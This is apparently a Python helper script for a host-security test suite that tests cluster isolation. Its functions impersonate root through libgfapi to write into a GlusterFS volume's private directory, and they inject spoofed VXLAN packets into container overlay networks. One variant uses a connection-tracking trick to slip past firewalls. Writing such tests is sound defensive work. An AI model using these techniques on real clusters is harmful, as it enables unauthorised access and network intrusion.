"""The attacks of HostSecurityOnNodesTest. Each exits with status 0 if it ran to the end."""
import ctypes
import os
import socket
import struct
import sys

VXLAN_PORT = 4789
VICTIM_PORT = 9999


def gfapi(name):
    """Creates a file in the volume's private directory, claiming to be root."""
    library = ctypes.CDLL("libgfapi.so.0")
    library.glfs_new.restype = library.glfs_creat.restype = ctypes.c_void_p
    volume = ctypes.c_void_p(library.glfs_new(b"docker"))
    library.glfs_set_volfile_server(volume, b"tcp", b"127.0.0.1", 24007)
    library.glfs_set_logging(volume, b"/dev/null", 0)
    library.glfs_setfsuid(0)
    library.glfs_setfsgid(0)
    path = b"/private/" + name.encode()
    created = library.glfs_init(volume) == 0 and library.glfs_creat(volume, path, os.O_WRONLY, 0o600)
    os._exit(0 if created else 1)


def connect(address, port):
    socket.create_connection((address, int(port)), 2)


def unix(path):
    socket.socket(socket.AF_UNIX).connect(path)


def listen():
    listener = socket.socket(type=socket.SOCK_DGRAM)
    listener.bind(("", VICTIM_PORT))
    print("listening", flush=True)
    while True:
        print(listener.recv(100).decode(), flush=True)


def send(address, text):
    socket.socket(type=socket.SOCK_DGRAM).sendto(text.encode(), (address, VICTIM_PORT))


def udp_packet(source, source_port, target, target_port, payload):
    addresses = socket.inet_aton(source) + socket.inet_aton(target)
    start = struct.pack("!BBHIBB", 0x45, 0, 28 + len(payload), 0, 64, socket.IPPROTO_UDP)
    checksum = -sum(struct.unpack("!9H", start + addresses)) % 0xFFFF
    udp = struct.pack("!4H", source_port, target_port, 8 + len(payload), 0)
    return start + struct.pack("!H", checksum) + addresses + udp + payload


def vxlan(vni, mac, victim, text, node, source=None):
    """Sends a datagram to a container in an overlay network, optionally with a spoofed outer source."""
    inner = udp_packet(victim.rsplit(".", 1)[0] + ".250", 1234, victim, VICTIM_PORT, text.encode())
    ethernet = bytes.fromhex(mac.replace(":", "") + "020000000001" + "0800")
    payload = struct.pack("!II", 0x08000000, int(vni) << 8) + ethernet + inner
    if source is None:
        socket.socket(type=socket.SOCK_DGRAM).sendto(payload, (node, VXLAN_PORT))
    else:
        raw = socket.socket(type=socket.SOCK_RAW, proto=socket.IPPROTO_RAW)
        # Connection tracking then takes the second packet for a reply.
        raw.sendto(udp_packet(node, VXLAN_PORT, source, 1234, b""), (source, 0))
        raw.sendto(udp_packet(source, 1234, node, VXLAN_PORT, payload), (node, 0))


globals()[sys.argv[1]](*sys.argv[2:])
